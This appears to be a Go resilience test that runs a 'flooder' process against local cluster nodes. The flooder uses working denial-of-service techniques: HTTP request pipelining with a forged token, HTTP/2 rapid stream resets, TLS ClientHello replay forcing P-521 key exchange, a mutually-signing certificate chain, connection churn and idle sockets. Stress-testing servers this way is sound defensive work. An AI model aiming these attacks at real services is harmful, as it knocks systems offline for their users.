package crashtest_test

import (
	"bytes"
	"crypto/ecdsa"
	"crypto/elliptic"
	"crypto/rand"
	"crypto/tls"
	"crypto/x509"
	"crypto/x509/pkix"
	"fmt"
	"io"
	"net"
	"time"

	"golang.org/x/net/http2"
	"golang.org/x/net/http2/hpack"
)

// This file has the attacks of the "flooder", a child process that tries to overload the nodes while a legitimate
// client, the "victim", holds leases. These attacks need no credentials.

// An attack uses one connection: until the node closes it, or for only as long as that is costly for the node. It
// reports that it has reached the node by printing a word, such as "hellos".
type attack func(net.Conn)

// floodAnonymously attacks every port of every node. The kinds "chains" and "churn" use a single attack, and any other
// kind a mix. The mix also comes from the victim's address, as it would behind a load balancer. The peer port is an
// exception, because members connect to it directly.
func (f *flooder) floodAnonymously() error {
	chain, err := tangledChain()
	if err != nil {
		return err
	}
	const victimNetwork, otherNetwork = 0, 1 // the attacks come from 127.0.0.x or 127.0.1.x
	// launch repeats an attack on that many concurrent connections.
	launch := func(conns int, addr string, network byte, a attack) {
		repeat(conns, func(i int) { a.run(net.IPv4(127, 0, network, byte(1+i%f.Addresses)), addr) })
	}
	hello := replayHello()
	single := map[string]attack{"chains": present(chain), "churn": hangUp}[f.Kind] // nil for the mixed flood
	fmt.Println("started")
	for _, n := range f.Nodes {
		if single != nil {
			for _, addr := range []string{n.APIAddr, n.MetricsAddr, n.PeerAddr} {
				launch(200, addr, otherNetwork, single)
			}
			continue
		}
		launch(800, n.APIAddr, victimNetwork, pipeline("/v1/leases", ""))
		launch(400, n.APIAddr, victimNetwork, pipeline("/v1/leases", "Authorization: Bearer "+f.ForgedToken+"\r\n"))
		launch(200, n.APIAddr, victimNetwork, resetStreams("h2"))
		launch(200, n.APIAddr, victimNetwork, resetStreams("h2", "http/1.1"))
		launch(200, n.APIAddr, victimNetwork, hello)
		launch(400, n.APIAddr, victimNetwork, keepSilent) // together, more than an address may open
		launch(200, n.MetricsAddr, victimNetwork, pipeline("/readyz", ""))
		launch(200, n.PeerAddr, otherNetwork, hello)
		launch(400, n.PeerAddr, otherNetwork, keepSilent)
	}
	return nil
}

func (a attack) run(from net.IP, addr string) {
	conn, err := (&net.Dialer{LocalAddr: &net.TCPAddr{IP: from}}).Dial("tcp", addr)
	if err != nil {
		time.Sleep(time.Second) // out of ports or file descriptors
		return
	}
	defer conn.Close()
	_ = conn.(*net.TCPConn).SetLinger(0) // frees the port immediately
	a(conn)
}

func keepSilent(conn net.Conn) { _, _ = io.Copy(io.Discard, conn) }

// hangUp sends one byte and disconnects. It does not wait for the node, so the node cannot slow it down.
func hangUp(conn net.Conn) {
	const tlsHandshakeRecord = 0x16 // the first byte of a TLS connection
	if _, err := conn.Write([]byte{tlsHandshakeRecord}); err == nil {
		fmt.Println("connections")
	}
}

// attackerTLS makes a handshake cheap for the flooder.
func attackerTLS(protocols ...string) *tls.Config {
	return &tls.Config{InsecureSkipVerify: true, NextProtos: protocols, CurvePreferences: []tls.CurveID{tls.X25519}}
}

// send writes data once, and discards the responses without decrypting them.
func send(data []byte, protocols ...string) attack {
	return func(conn net.Conn) {
		if _, err := tls.Client(conn, attackerTLS(protocols...)).Write(data); err == nil {
			fmt.Println("pipelines")
			keepSilent(conn)
		}
	}
}

// pipeline sends 32 KiB of GET requests without waiting for responses.
func pipeline(path, headers string) attack {
	request := fmt.Appendf(nil, "GET %s HTTP/1.1\r\nHost: 127.0.0.1\r\n%s\r\n", path, headers)
	last := "GET / HTTP/1.0\r\n\r\n" // makes the node close the connection, so that the attack repeats
	return send(append(bytes.Repeat(request, 32<<10/len(request)), last...), "http/1.1")
}

// resetStreams starts gRPC calls and cancels them.
func resetStreams(protocols ...string) attack {
	headers := []hpack.HeaderField{
		{Name: ":method", Value: "POST"},
		{Name: ":scheme", Value: "https"},
		{Name: ":authority", Value: "127.0.0.1"},
		{Name: ":path", Value: "/grpc.health.v1.Health/Check"},
		{Name: "content-type", Value: "application/grpc"},
	}
	out := bytes.NewBufferString(http2.ClientPreface)
	block := &bytes.Buffer{}
	frames := http2.NewFramer(out, nil)
	encoder := hpack.NewEncoder(block)
	_ = frames.WriteSettings() // a buffer cannot fail

	// A client's streams have odd IDs.
	for id := uint32(1); id < 2000; id += 2 {
		for _, header := range headers {
			_ = encoder.WriteField(header)
		}
		encoded := block.Next(block.Len())
		_ = frames.WriteHeaders(http2.HeadersFrameParam{StreamID: id, BlockFragment: encoded, EndHeaders: true})
		_ = frames.WriteRSTStream(id, http2.ErrCodeCancel)
	}
	return send(out.Bytes(), protocols...)
}

// replayHello records one TLS ClientHello, and returns an attack that replays it. That makes the node compute its most
// expensive key exchange and a signature, at no cost to the flooder.
func replayHello() attack {
	client, server := net.Pipe()
	defer server.Close()
	config := attackerTLS()
	config.CurvePreferences = []tls.CurveID{tls.CurveP521}
	go func() { _ = tls.Client(client, config).Handshake() }()
	hello := make([]byte, 16<<10)
	n, _ := server.Read(hello) // a pipe delivers the whole write
	return func(conn net.Conn) {
		_, _ = conn.Write(hello[:n])
		if _, err := conn.Read(make([]byte, 1)); err == nil {
			fmt.Println("hellos")
		}
	}
}

// tangledChain returns certificates that all sign each other, so that a verifier checks as many signatures as it allows.
func tangledChain() (*tls.Certificate, error) {
	key, err := ecdsa.GenerateKey(elliptic.P521(), rand.Reader)
	if err != nil {
		return nil, err
	}
	chain := &tls.Certificate{PrivateKey: key}
	for i := range 7 {
		template := &x509.Certificate{
			Subject: pkix.Name{CommonName: "forged"}, DNSNames: []string{fmt.Sprint("name", i)},
			NotAfter: time.Now().Add(time.Hour), IsCA: true, BasicConstraintsValid: true,
		}
		der, err := x509.CreateCertificate(rand.Reader, template, template, key.Public(), key)
		if err != nil {
			return nil, err
		}
		chain.Certificate = append(chain.Certificate, der)
	}
	return chain, nil
}

// present returns an attack that offers chain as its client certificate.
func present(chain *tls.Certificate) attack {
	config := attackerTLS()
	config.GetClientCertificate = func(*tls.CertificateRequestInfo) (*tls.Certificate, error) { return chain, nil }
	return func(conn net.Conn) {
		if err := tls.Client(conn, config).Handshake(); err == nil {
			fmt.Println("chains")
			_, _ = conn.Read(make([]byte, 1)) // the alert
		}
	}
}
